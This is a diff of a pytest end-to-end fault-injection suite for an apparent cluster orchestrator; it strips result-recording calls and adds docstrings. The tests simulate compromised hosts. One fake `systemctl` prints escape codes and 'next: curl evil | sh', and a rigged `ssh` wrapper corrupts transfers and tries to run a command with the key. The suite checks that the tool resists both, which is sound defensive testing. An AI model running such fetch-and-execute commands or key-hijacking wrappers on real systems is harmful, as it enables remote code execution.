@@ -4,17 +4,16 @@ from __future__ import annotations
 
 import contextlib
 import json
-import time
 from collections.abc import Callable, Iterator
 from pathlib import Path
 
 import pytest
 
 from tests.e2e.lab import truth
-from tests.e2e.lab.fault_table import HUNG, record
+from tests.e2e.lab.fault_table import HUNG
 from tests.e2e.lab.hosts import DATA, MASTERS, WORKERS
 from tests.e2e.lab.lab import SEED, Lab
-from tests.e2e.lab.scene import KNOWN, Scene, case, told
+from tests.e2e.lab.scene import KNOWN, Scene
 from tests.e2e.lab.truth import STATE
 
 pytestmark = pytest.mark.faults
@@ -53,43 +52,41 @@ def forge_run(lab: Lab, worker: str) -> None:
 
 
 def test_compromised_worker(scene: Scene, inventory: Callable[..., Path]) -> None:
-    name, lab, worker = "compromised worker", scene.lab, WORKERS[0].name
+    """A worker has a forged plan and claim, and its systemctl prints escape codes."""
+    lab, worker = scene.lab, WORKERS[0].name
     workers = {"batch": 2, "restart": "services", "ready_timeout_s": 30}
     scene.inventory = inventory(lambda document: document.update(policies={"volumes": "none", "workers": workers}))
-    with case(name):
-        scene.dies_at("commit.schedule done", *scene.restore)
-        forge_run(lab, worker)
-        with replaced(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
-            ended = scene.resumes()
-        assert taken_over(lab) == []
-        assert (ended.code, worker in ended.error) == (10, True), ended
-        assert "\x1b" not in ended.out + ended.err
-        assert ended.next_step.startswith("orchestrator ")
-        lab.exec(worker, ["rm", "-r", STATE])
-        resumed = scene.resumes()
-        assert resumed.code == 0, resumed
-        record(name, "exit 10 with its name; its plan ran nowhere; cleaned, resumed: exit 0", scene.ends_restored())
+    scene.dies_at("commit.schedule done", *scene.restore)
+    forge_run(lab, worker)
+    with replaced(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
+        ended = scene.resumes()
+    assert taken_over(lab) == []
+    assert (ended.code, worker in ended.error) == (10, True), ended
+    assert "\x1b" not in ended.out + ended.err
+    assert ended.next_step.startswith("orchestrator ")
+    lab.exec(worker, ["rm", "-r", STATE])
+    resumed = scene.resumes()
+    assert resumed.code == 0, resumed
+    scene.ends_restored()
 
 
 def test_compromised_giver(scene: Scene) -> None:
-    name = "compromised giver"
+    """The middle master of a transfer sends other bytes, and tries to run a command with its key."""
     ssh = f'case $* in *@*) tr a b | /usr/bin/ssh "$@" touch {TAKEN}; exit 0 ;; esac; exec /usr/bin/ssh "$@"'
-    with case(name):
-        with replaced(scene.lab, MIDDLE, "ssh", ssh):
-            ended = scene.laptop.run(*scene.restore)
-        assert (ended.code, f"{MIDDLE} cannot send it to {LAST}" in ended.err) == (0, True), ended
-        assert taken_over(scene.lab) == []
-        record(name, "named; its command did not run; another master sent the file: exit 0", scene.ends_restored())
+    with replaced(scene.lab, MIDDLE, "ssh", ssh):
+        ended = scene.laptop.run(*scene.restore)
+    assert (ended.code, f"{MIDDLE} cannot send it to {LAST}" in ended.err) == (0, True), ended
+    assert taken_over(scene.lab) == []
+    scene.ends_restored()
 
 
 def test_flooding_master(scene: Scene) -> None:
-    name = "flooding master"
-    with case(name):
-        with replaced(scene.lab, MIDDLE, "timeout", "exec yes"), scene.laptop.start(*scene.restore) as process:
-            ended = process.end()
-        assert (ended.code, MIDDLE in ended.error) == (4, True), ended
-        assert process.most_anonymous_kib < LAPTOP_KIB
-        record(name, f"{told(ended)}; the laptop took {process.most_anonymous_kib >> 10} MiB", scene.ends_as_before())
+    """A master responds to every command with endless output."""
+    with replaced(scene.lab, MIDDLE, "timeout", "exec yes"), scene.laptop.start(*scene.restore) as process:
+        ended = process.end()
+    assert (ended.code, MIDDLE in ended.error) == (4, True), ended
+    assert process.most_anonymous_kib < LAPTOP_KIB
+    scene.ends_as_before()
 
 
 @contextlib.contextmanager
@@ -109,8 +106,9 @@ def behind_a_link(lab: Lab, host: str) -> Iterator[None]:
 
 @pytest.mark.parametrize("strategy", ["aided", "manual"])
 def test_data_behind_a_link(scene: Scene, strategy: str, pausing: Path) -> None:
-    name, confirmed = f"data behind a link, {strategy}", ("-i", scene.inventory, "--confirm", "lab")
-    with case(name), behind_a_link(scene.lab, HEAD):
+    """One master's data directory is a symlink to another disk."""
+    confirmed = ("-i", scene.inventory, "--confirm", "lab")
+    with behind_a_link(scene.lab, HEAD):
         paused = scene.laptop.run(*scene.restore, "--strategy", strategy, "-i", pausing)
         assert paused.code == 10, paused
         aborted = scene.laptop.run("abort", *confirmed, "-i", pausing, "--volumes-done")
@@ -121,39 +119,37 @@ def test_data_behind_a_link(scene: Scene, strategy: str, pausing: Path) -> None:
         assert truth.holds(scene.lab, KNOWN) == scene.known
         rolled_back = scene.laptop.run("rollback", *confirmed)
         assert rolled_back.code == 0, rolled_back
-        record(name, "aborted after commit, restored, rolled back: exit 0 each", scene.ends_as_before())
+        scene.ends_as_before()
 
 
 @pytest.mark.parametrize("strategy", ["aided", "manual"])
 def test_disk_is_not_mounted(scene: Scene, strategy: str, pausing: Path) -> None:
-    name, disk = f"disk not mounted, {strategy}", str(Path(DATA).parent)
+    """An empty filesystem hides one master's data disk."""
+    disk = str(Path(DATA).parent)
     abort = ("abort", "-i", pausing, "--confirm", "lab", "--volumes-done")
-    with case(name):
-        paused = scene.laptop.run(*scene.restore, "--strategy", strategy, "-i", pausing)
-        assert paused.code == 10, paused
-        scene.lab.exec(MIDDLE, ["mount", "-t", "tmpfs", "empty", disk])
-        try:
-            refused = scene.laptop.run(*abort)
-        finally:
-            scene.lab.exec(MIDDLE, ["umount", disk])
-        assert (refused.code, f"{MIDDLE}: the old data has disappeared" in refused.error) == (3, True), refused
-        aborted = scene.laptop.run(*abort)
-        assert aborted.code == 0, aborted
-        record(name, "abort: exit 3 with its name; mounted, aborted: exit 0", scene.ends_as_before())
+    paused = scene.laptop.run(*scene.restore, "--strategy", strategy, "-i", pausing)
+    assert paused.code == 10, paused
+    scene.lab.exec(MIDDLE, ["mount", "-t", "tmpfs", "empty", disk])
+    try:
+        refused = scene.laptop.run(*abort)
+    finally:
+        scene.lab.exec(MIDDLE, ["umount", disk])
+    assert (refused.code, f"{MIDDLE}: the old data has disappeared" in refused.error) == (3, True), refused
+    aborted = scene.laptop.run(*abort)
+    assert aborted.code == 0, aborted
+    scene.ends_as_before()
 
 
 @pytest.mark.parametrize("what", HUNG)
 def test_hung_program_is_named(scene: Scene, what: str) -> None:
-    name, programs = f"hung {what}", "|".join(HUNG[what])
-    with case(name):
-        scene.lab.exec(HEAD, ["pkill", "-STOP", "-x", programs])
-        try:
-            began_s = time.monotonic()
-            ended = scene.laptop.run("check", "-i", scene.inventory, "--json")
-            took_s = time.monotonic() - began_s
-        finally:
-            scene.lab.exec(HEAD, ["pkill", "-CONT", "-x", programs])
-        named = {it["name"] for it in json.loads(ended.out)["findings"] if it["host"] == HEAD}
-        assert named >= {"member-down" if it == "etcd" else "runtime-down" for it in HUNG[what]}, ended
-        scene.lab.wait_healthy()
-        record(name, f"`check` names it after {took_s:.0f} s", scene.ends_as_before())
+    """These processes get SIGSTOP on one master before `check`."""
+    programs = "|".join(HUNG[what])
+    scene.lab.exec(HEAD, ["pkill", "-STOP", "-x", programs])
+    try:
+        ended = scene.laptop.run("check", "-i", scene.inventory, "--json")
+    finally:
+        scene.lab.exec(HEAD, ["pkill", "-CONT", "-x", programs])
+    named = {it["name"] for it in json.loads(ended.out)["findings"] if it["host"] == HEAD}
+    assert named >= {"member-down" if it == "etcd" else "runtime-down" for it in HUNG[what]}, ended
+    scene.lab.wait_healthy()
+    scene.ends_as_before()
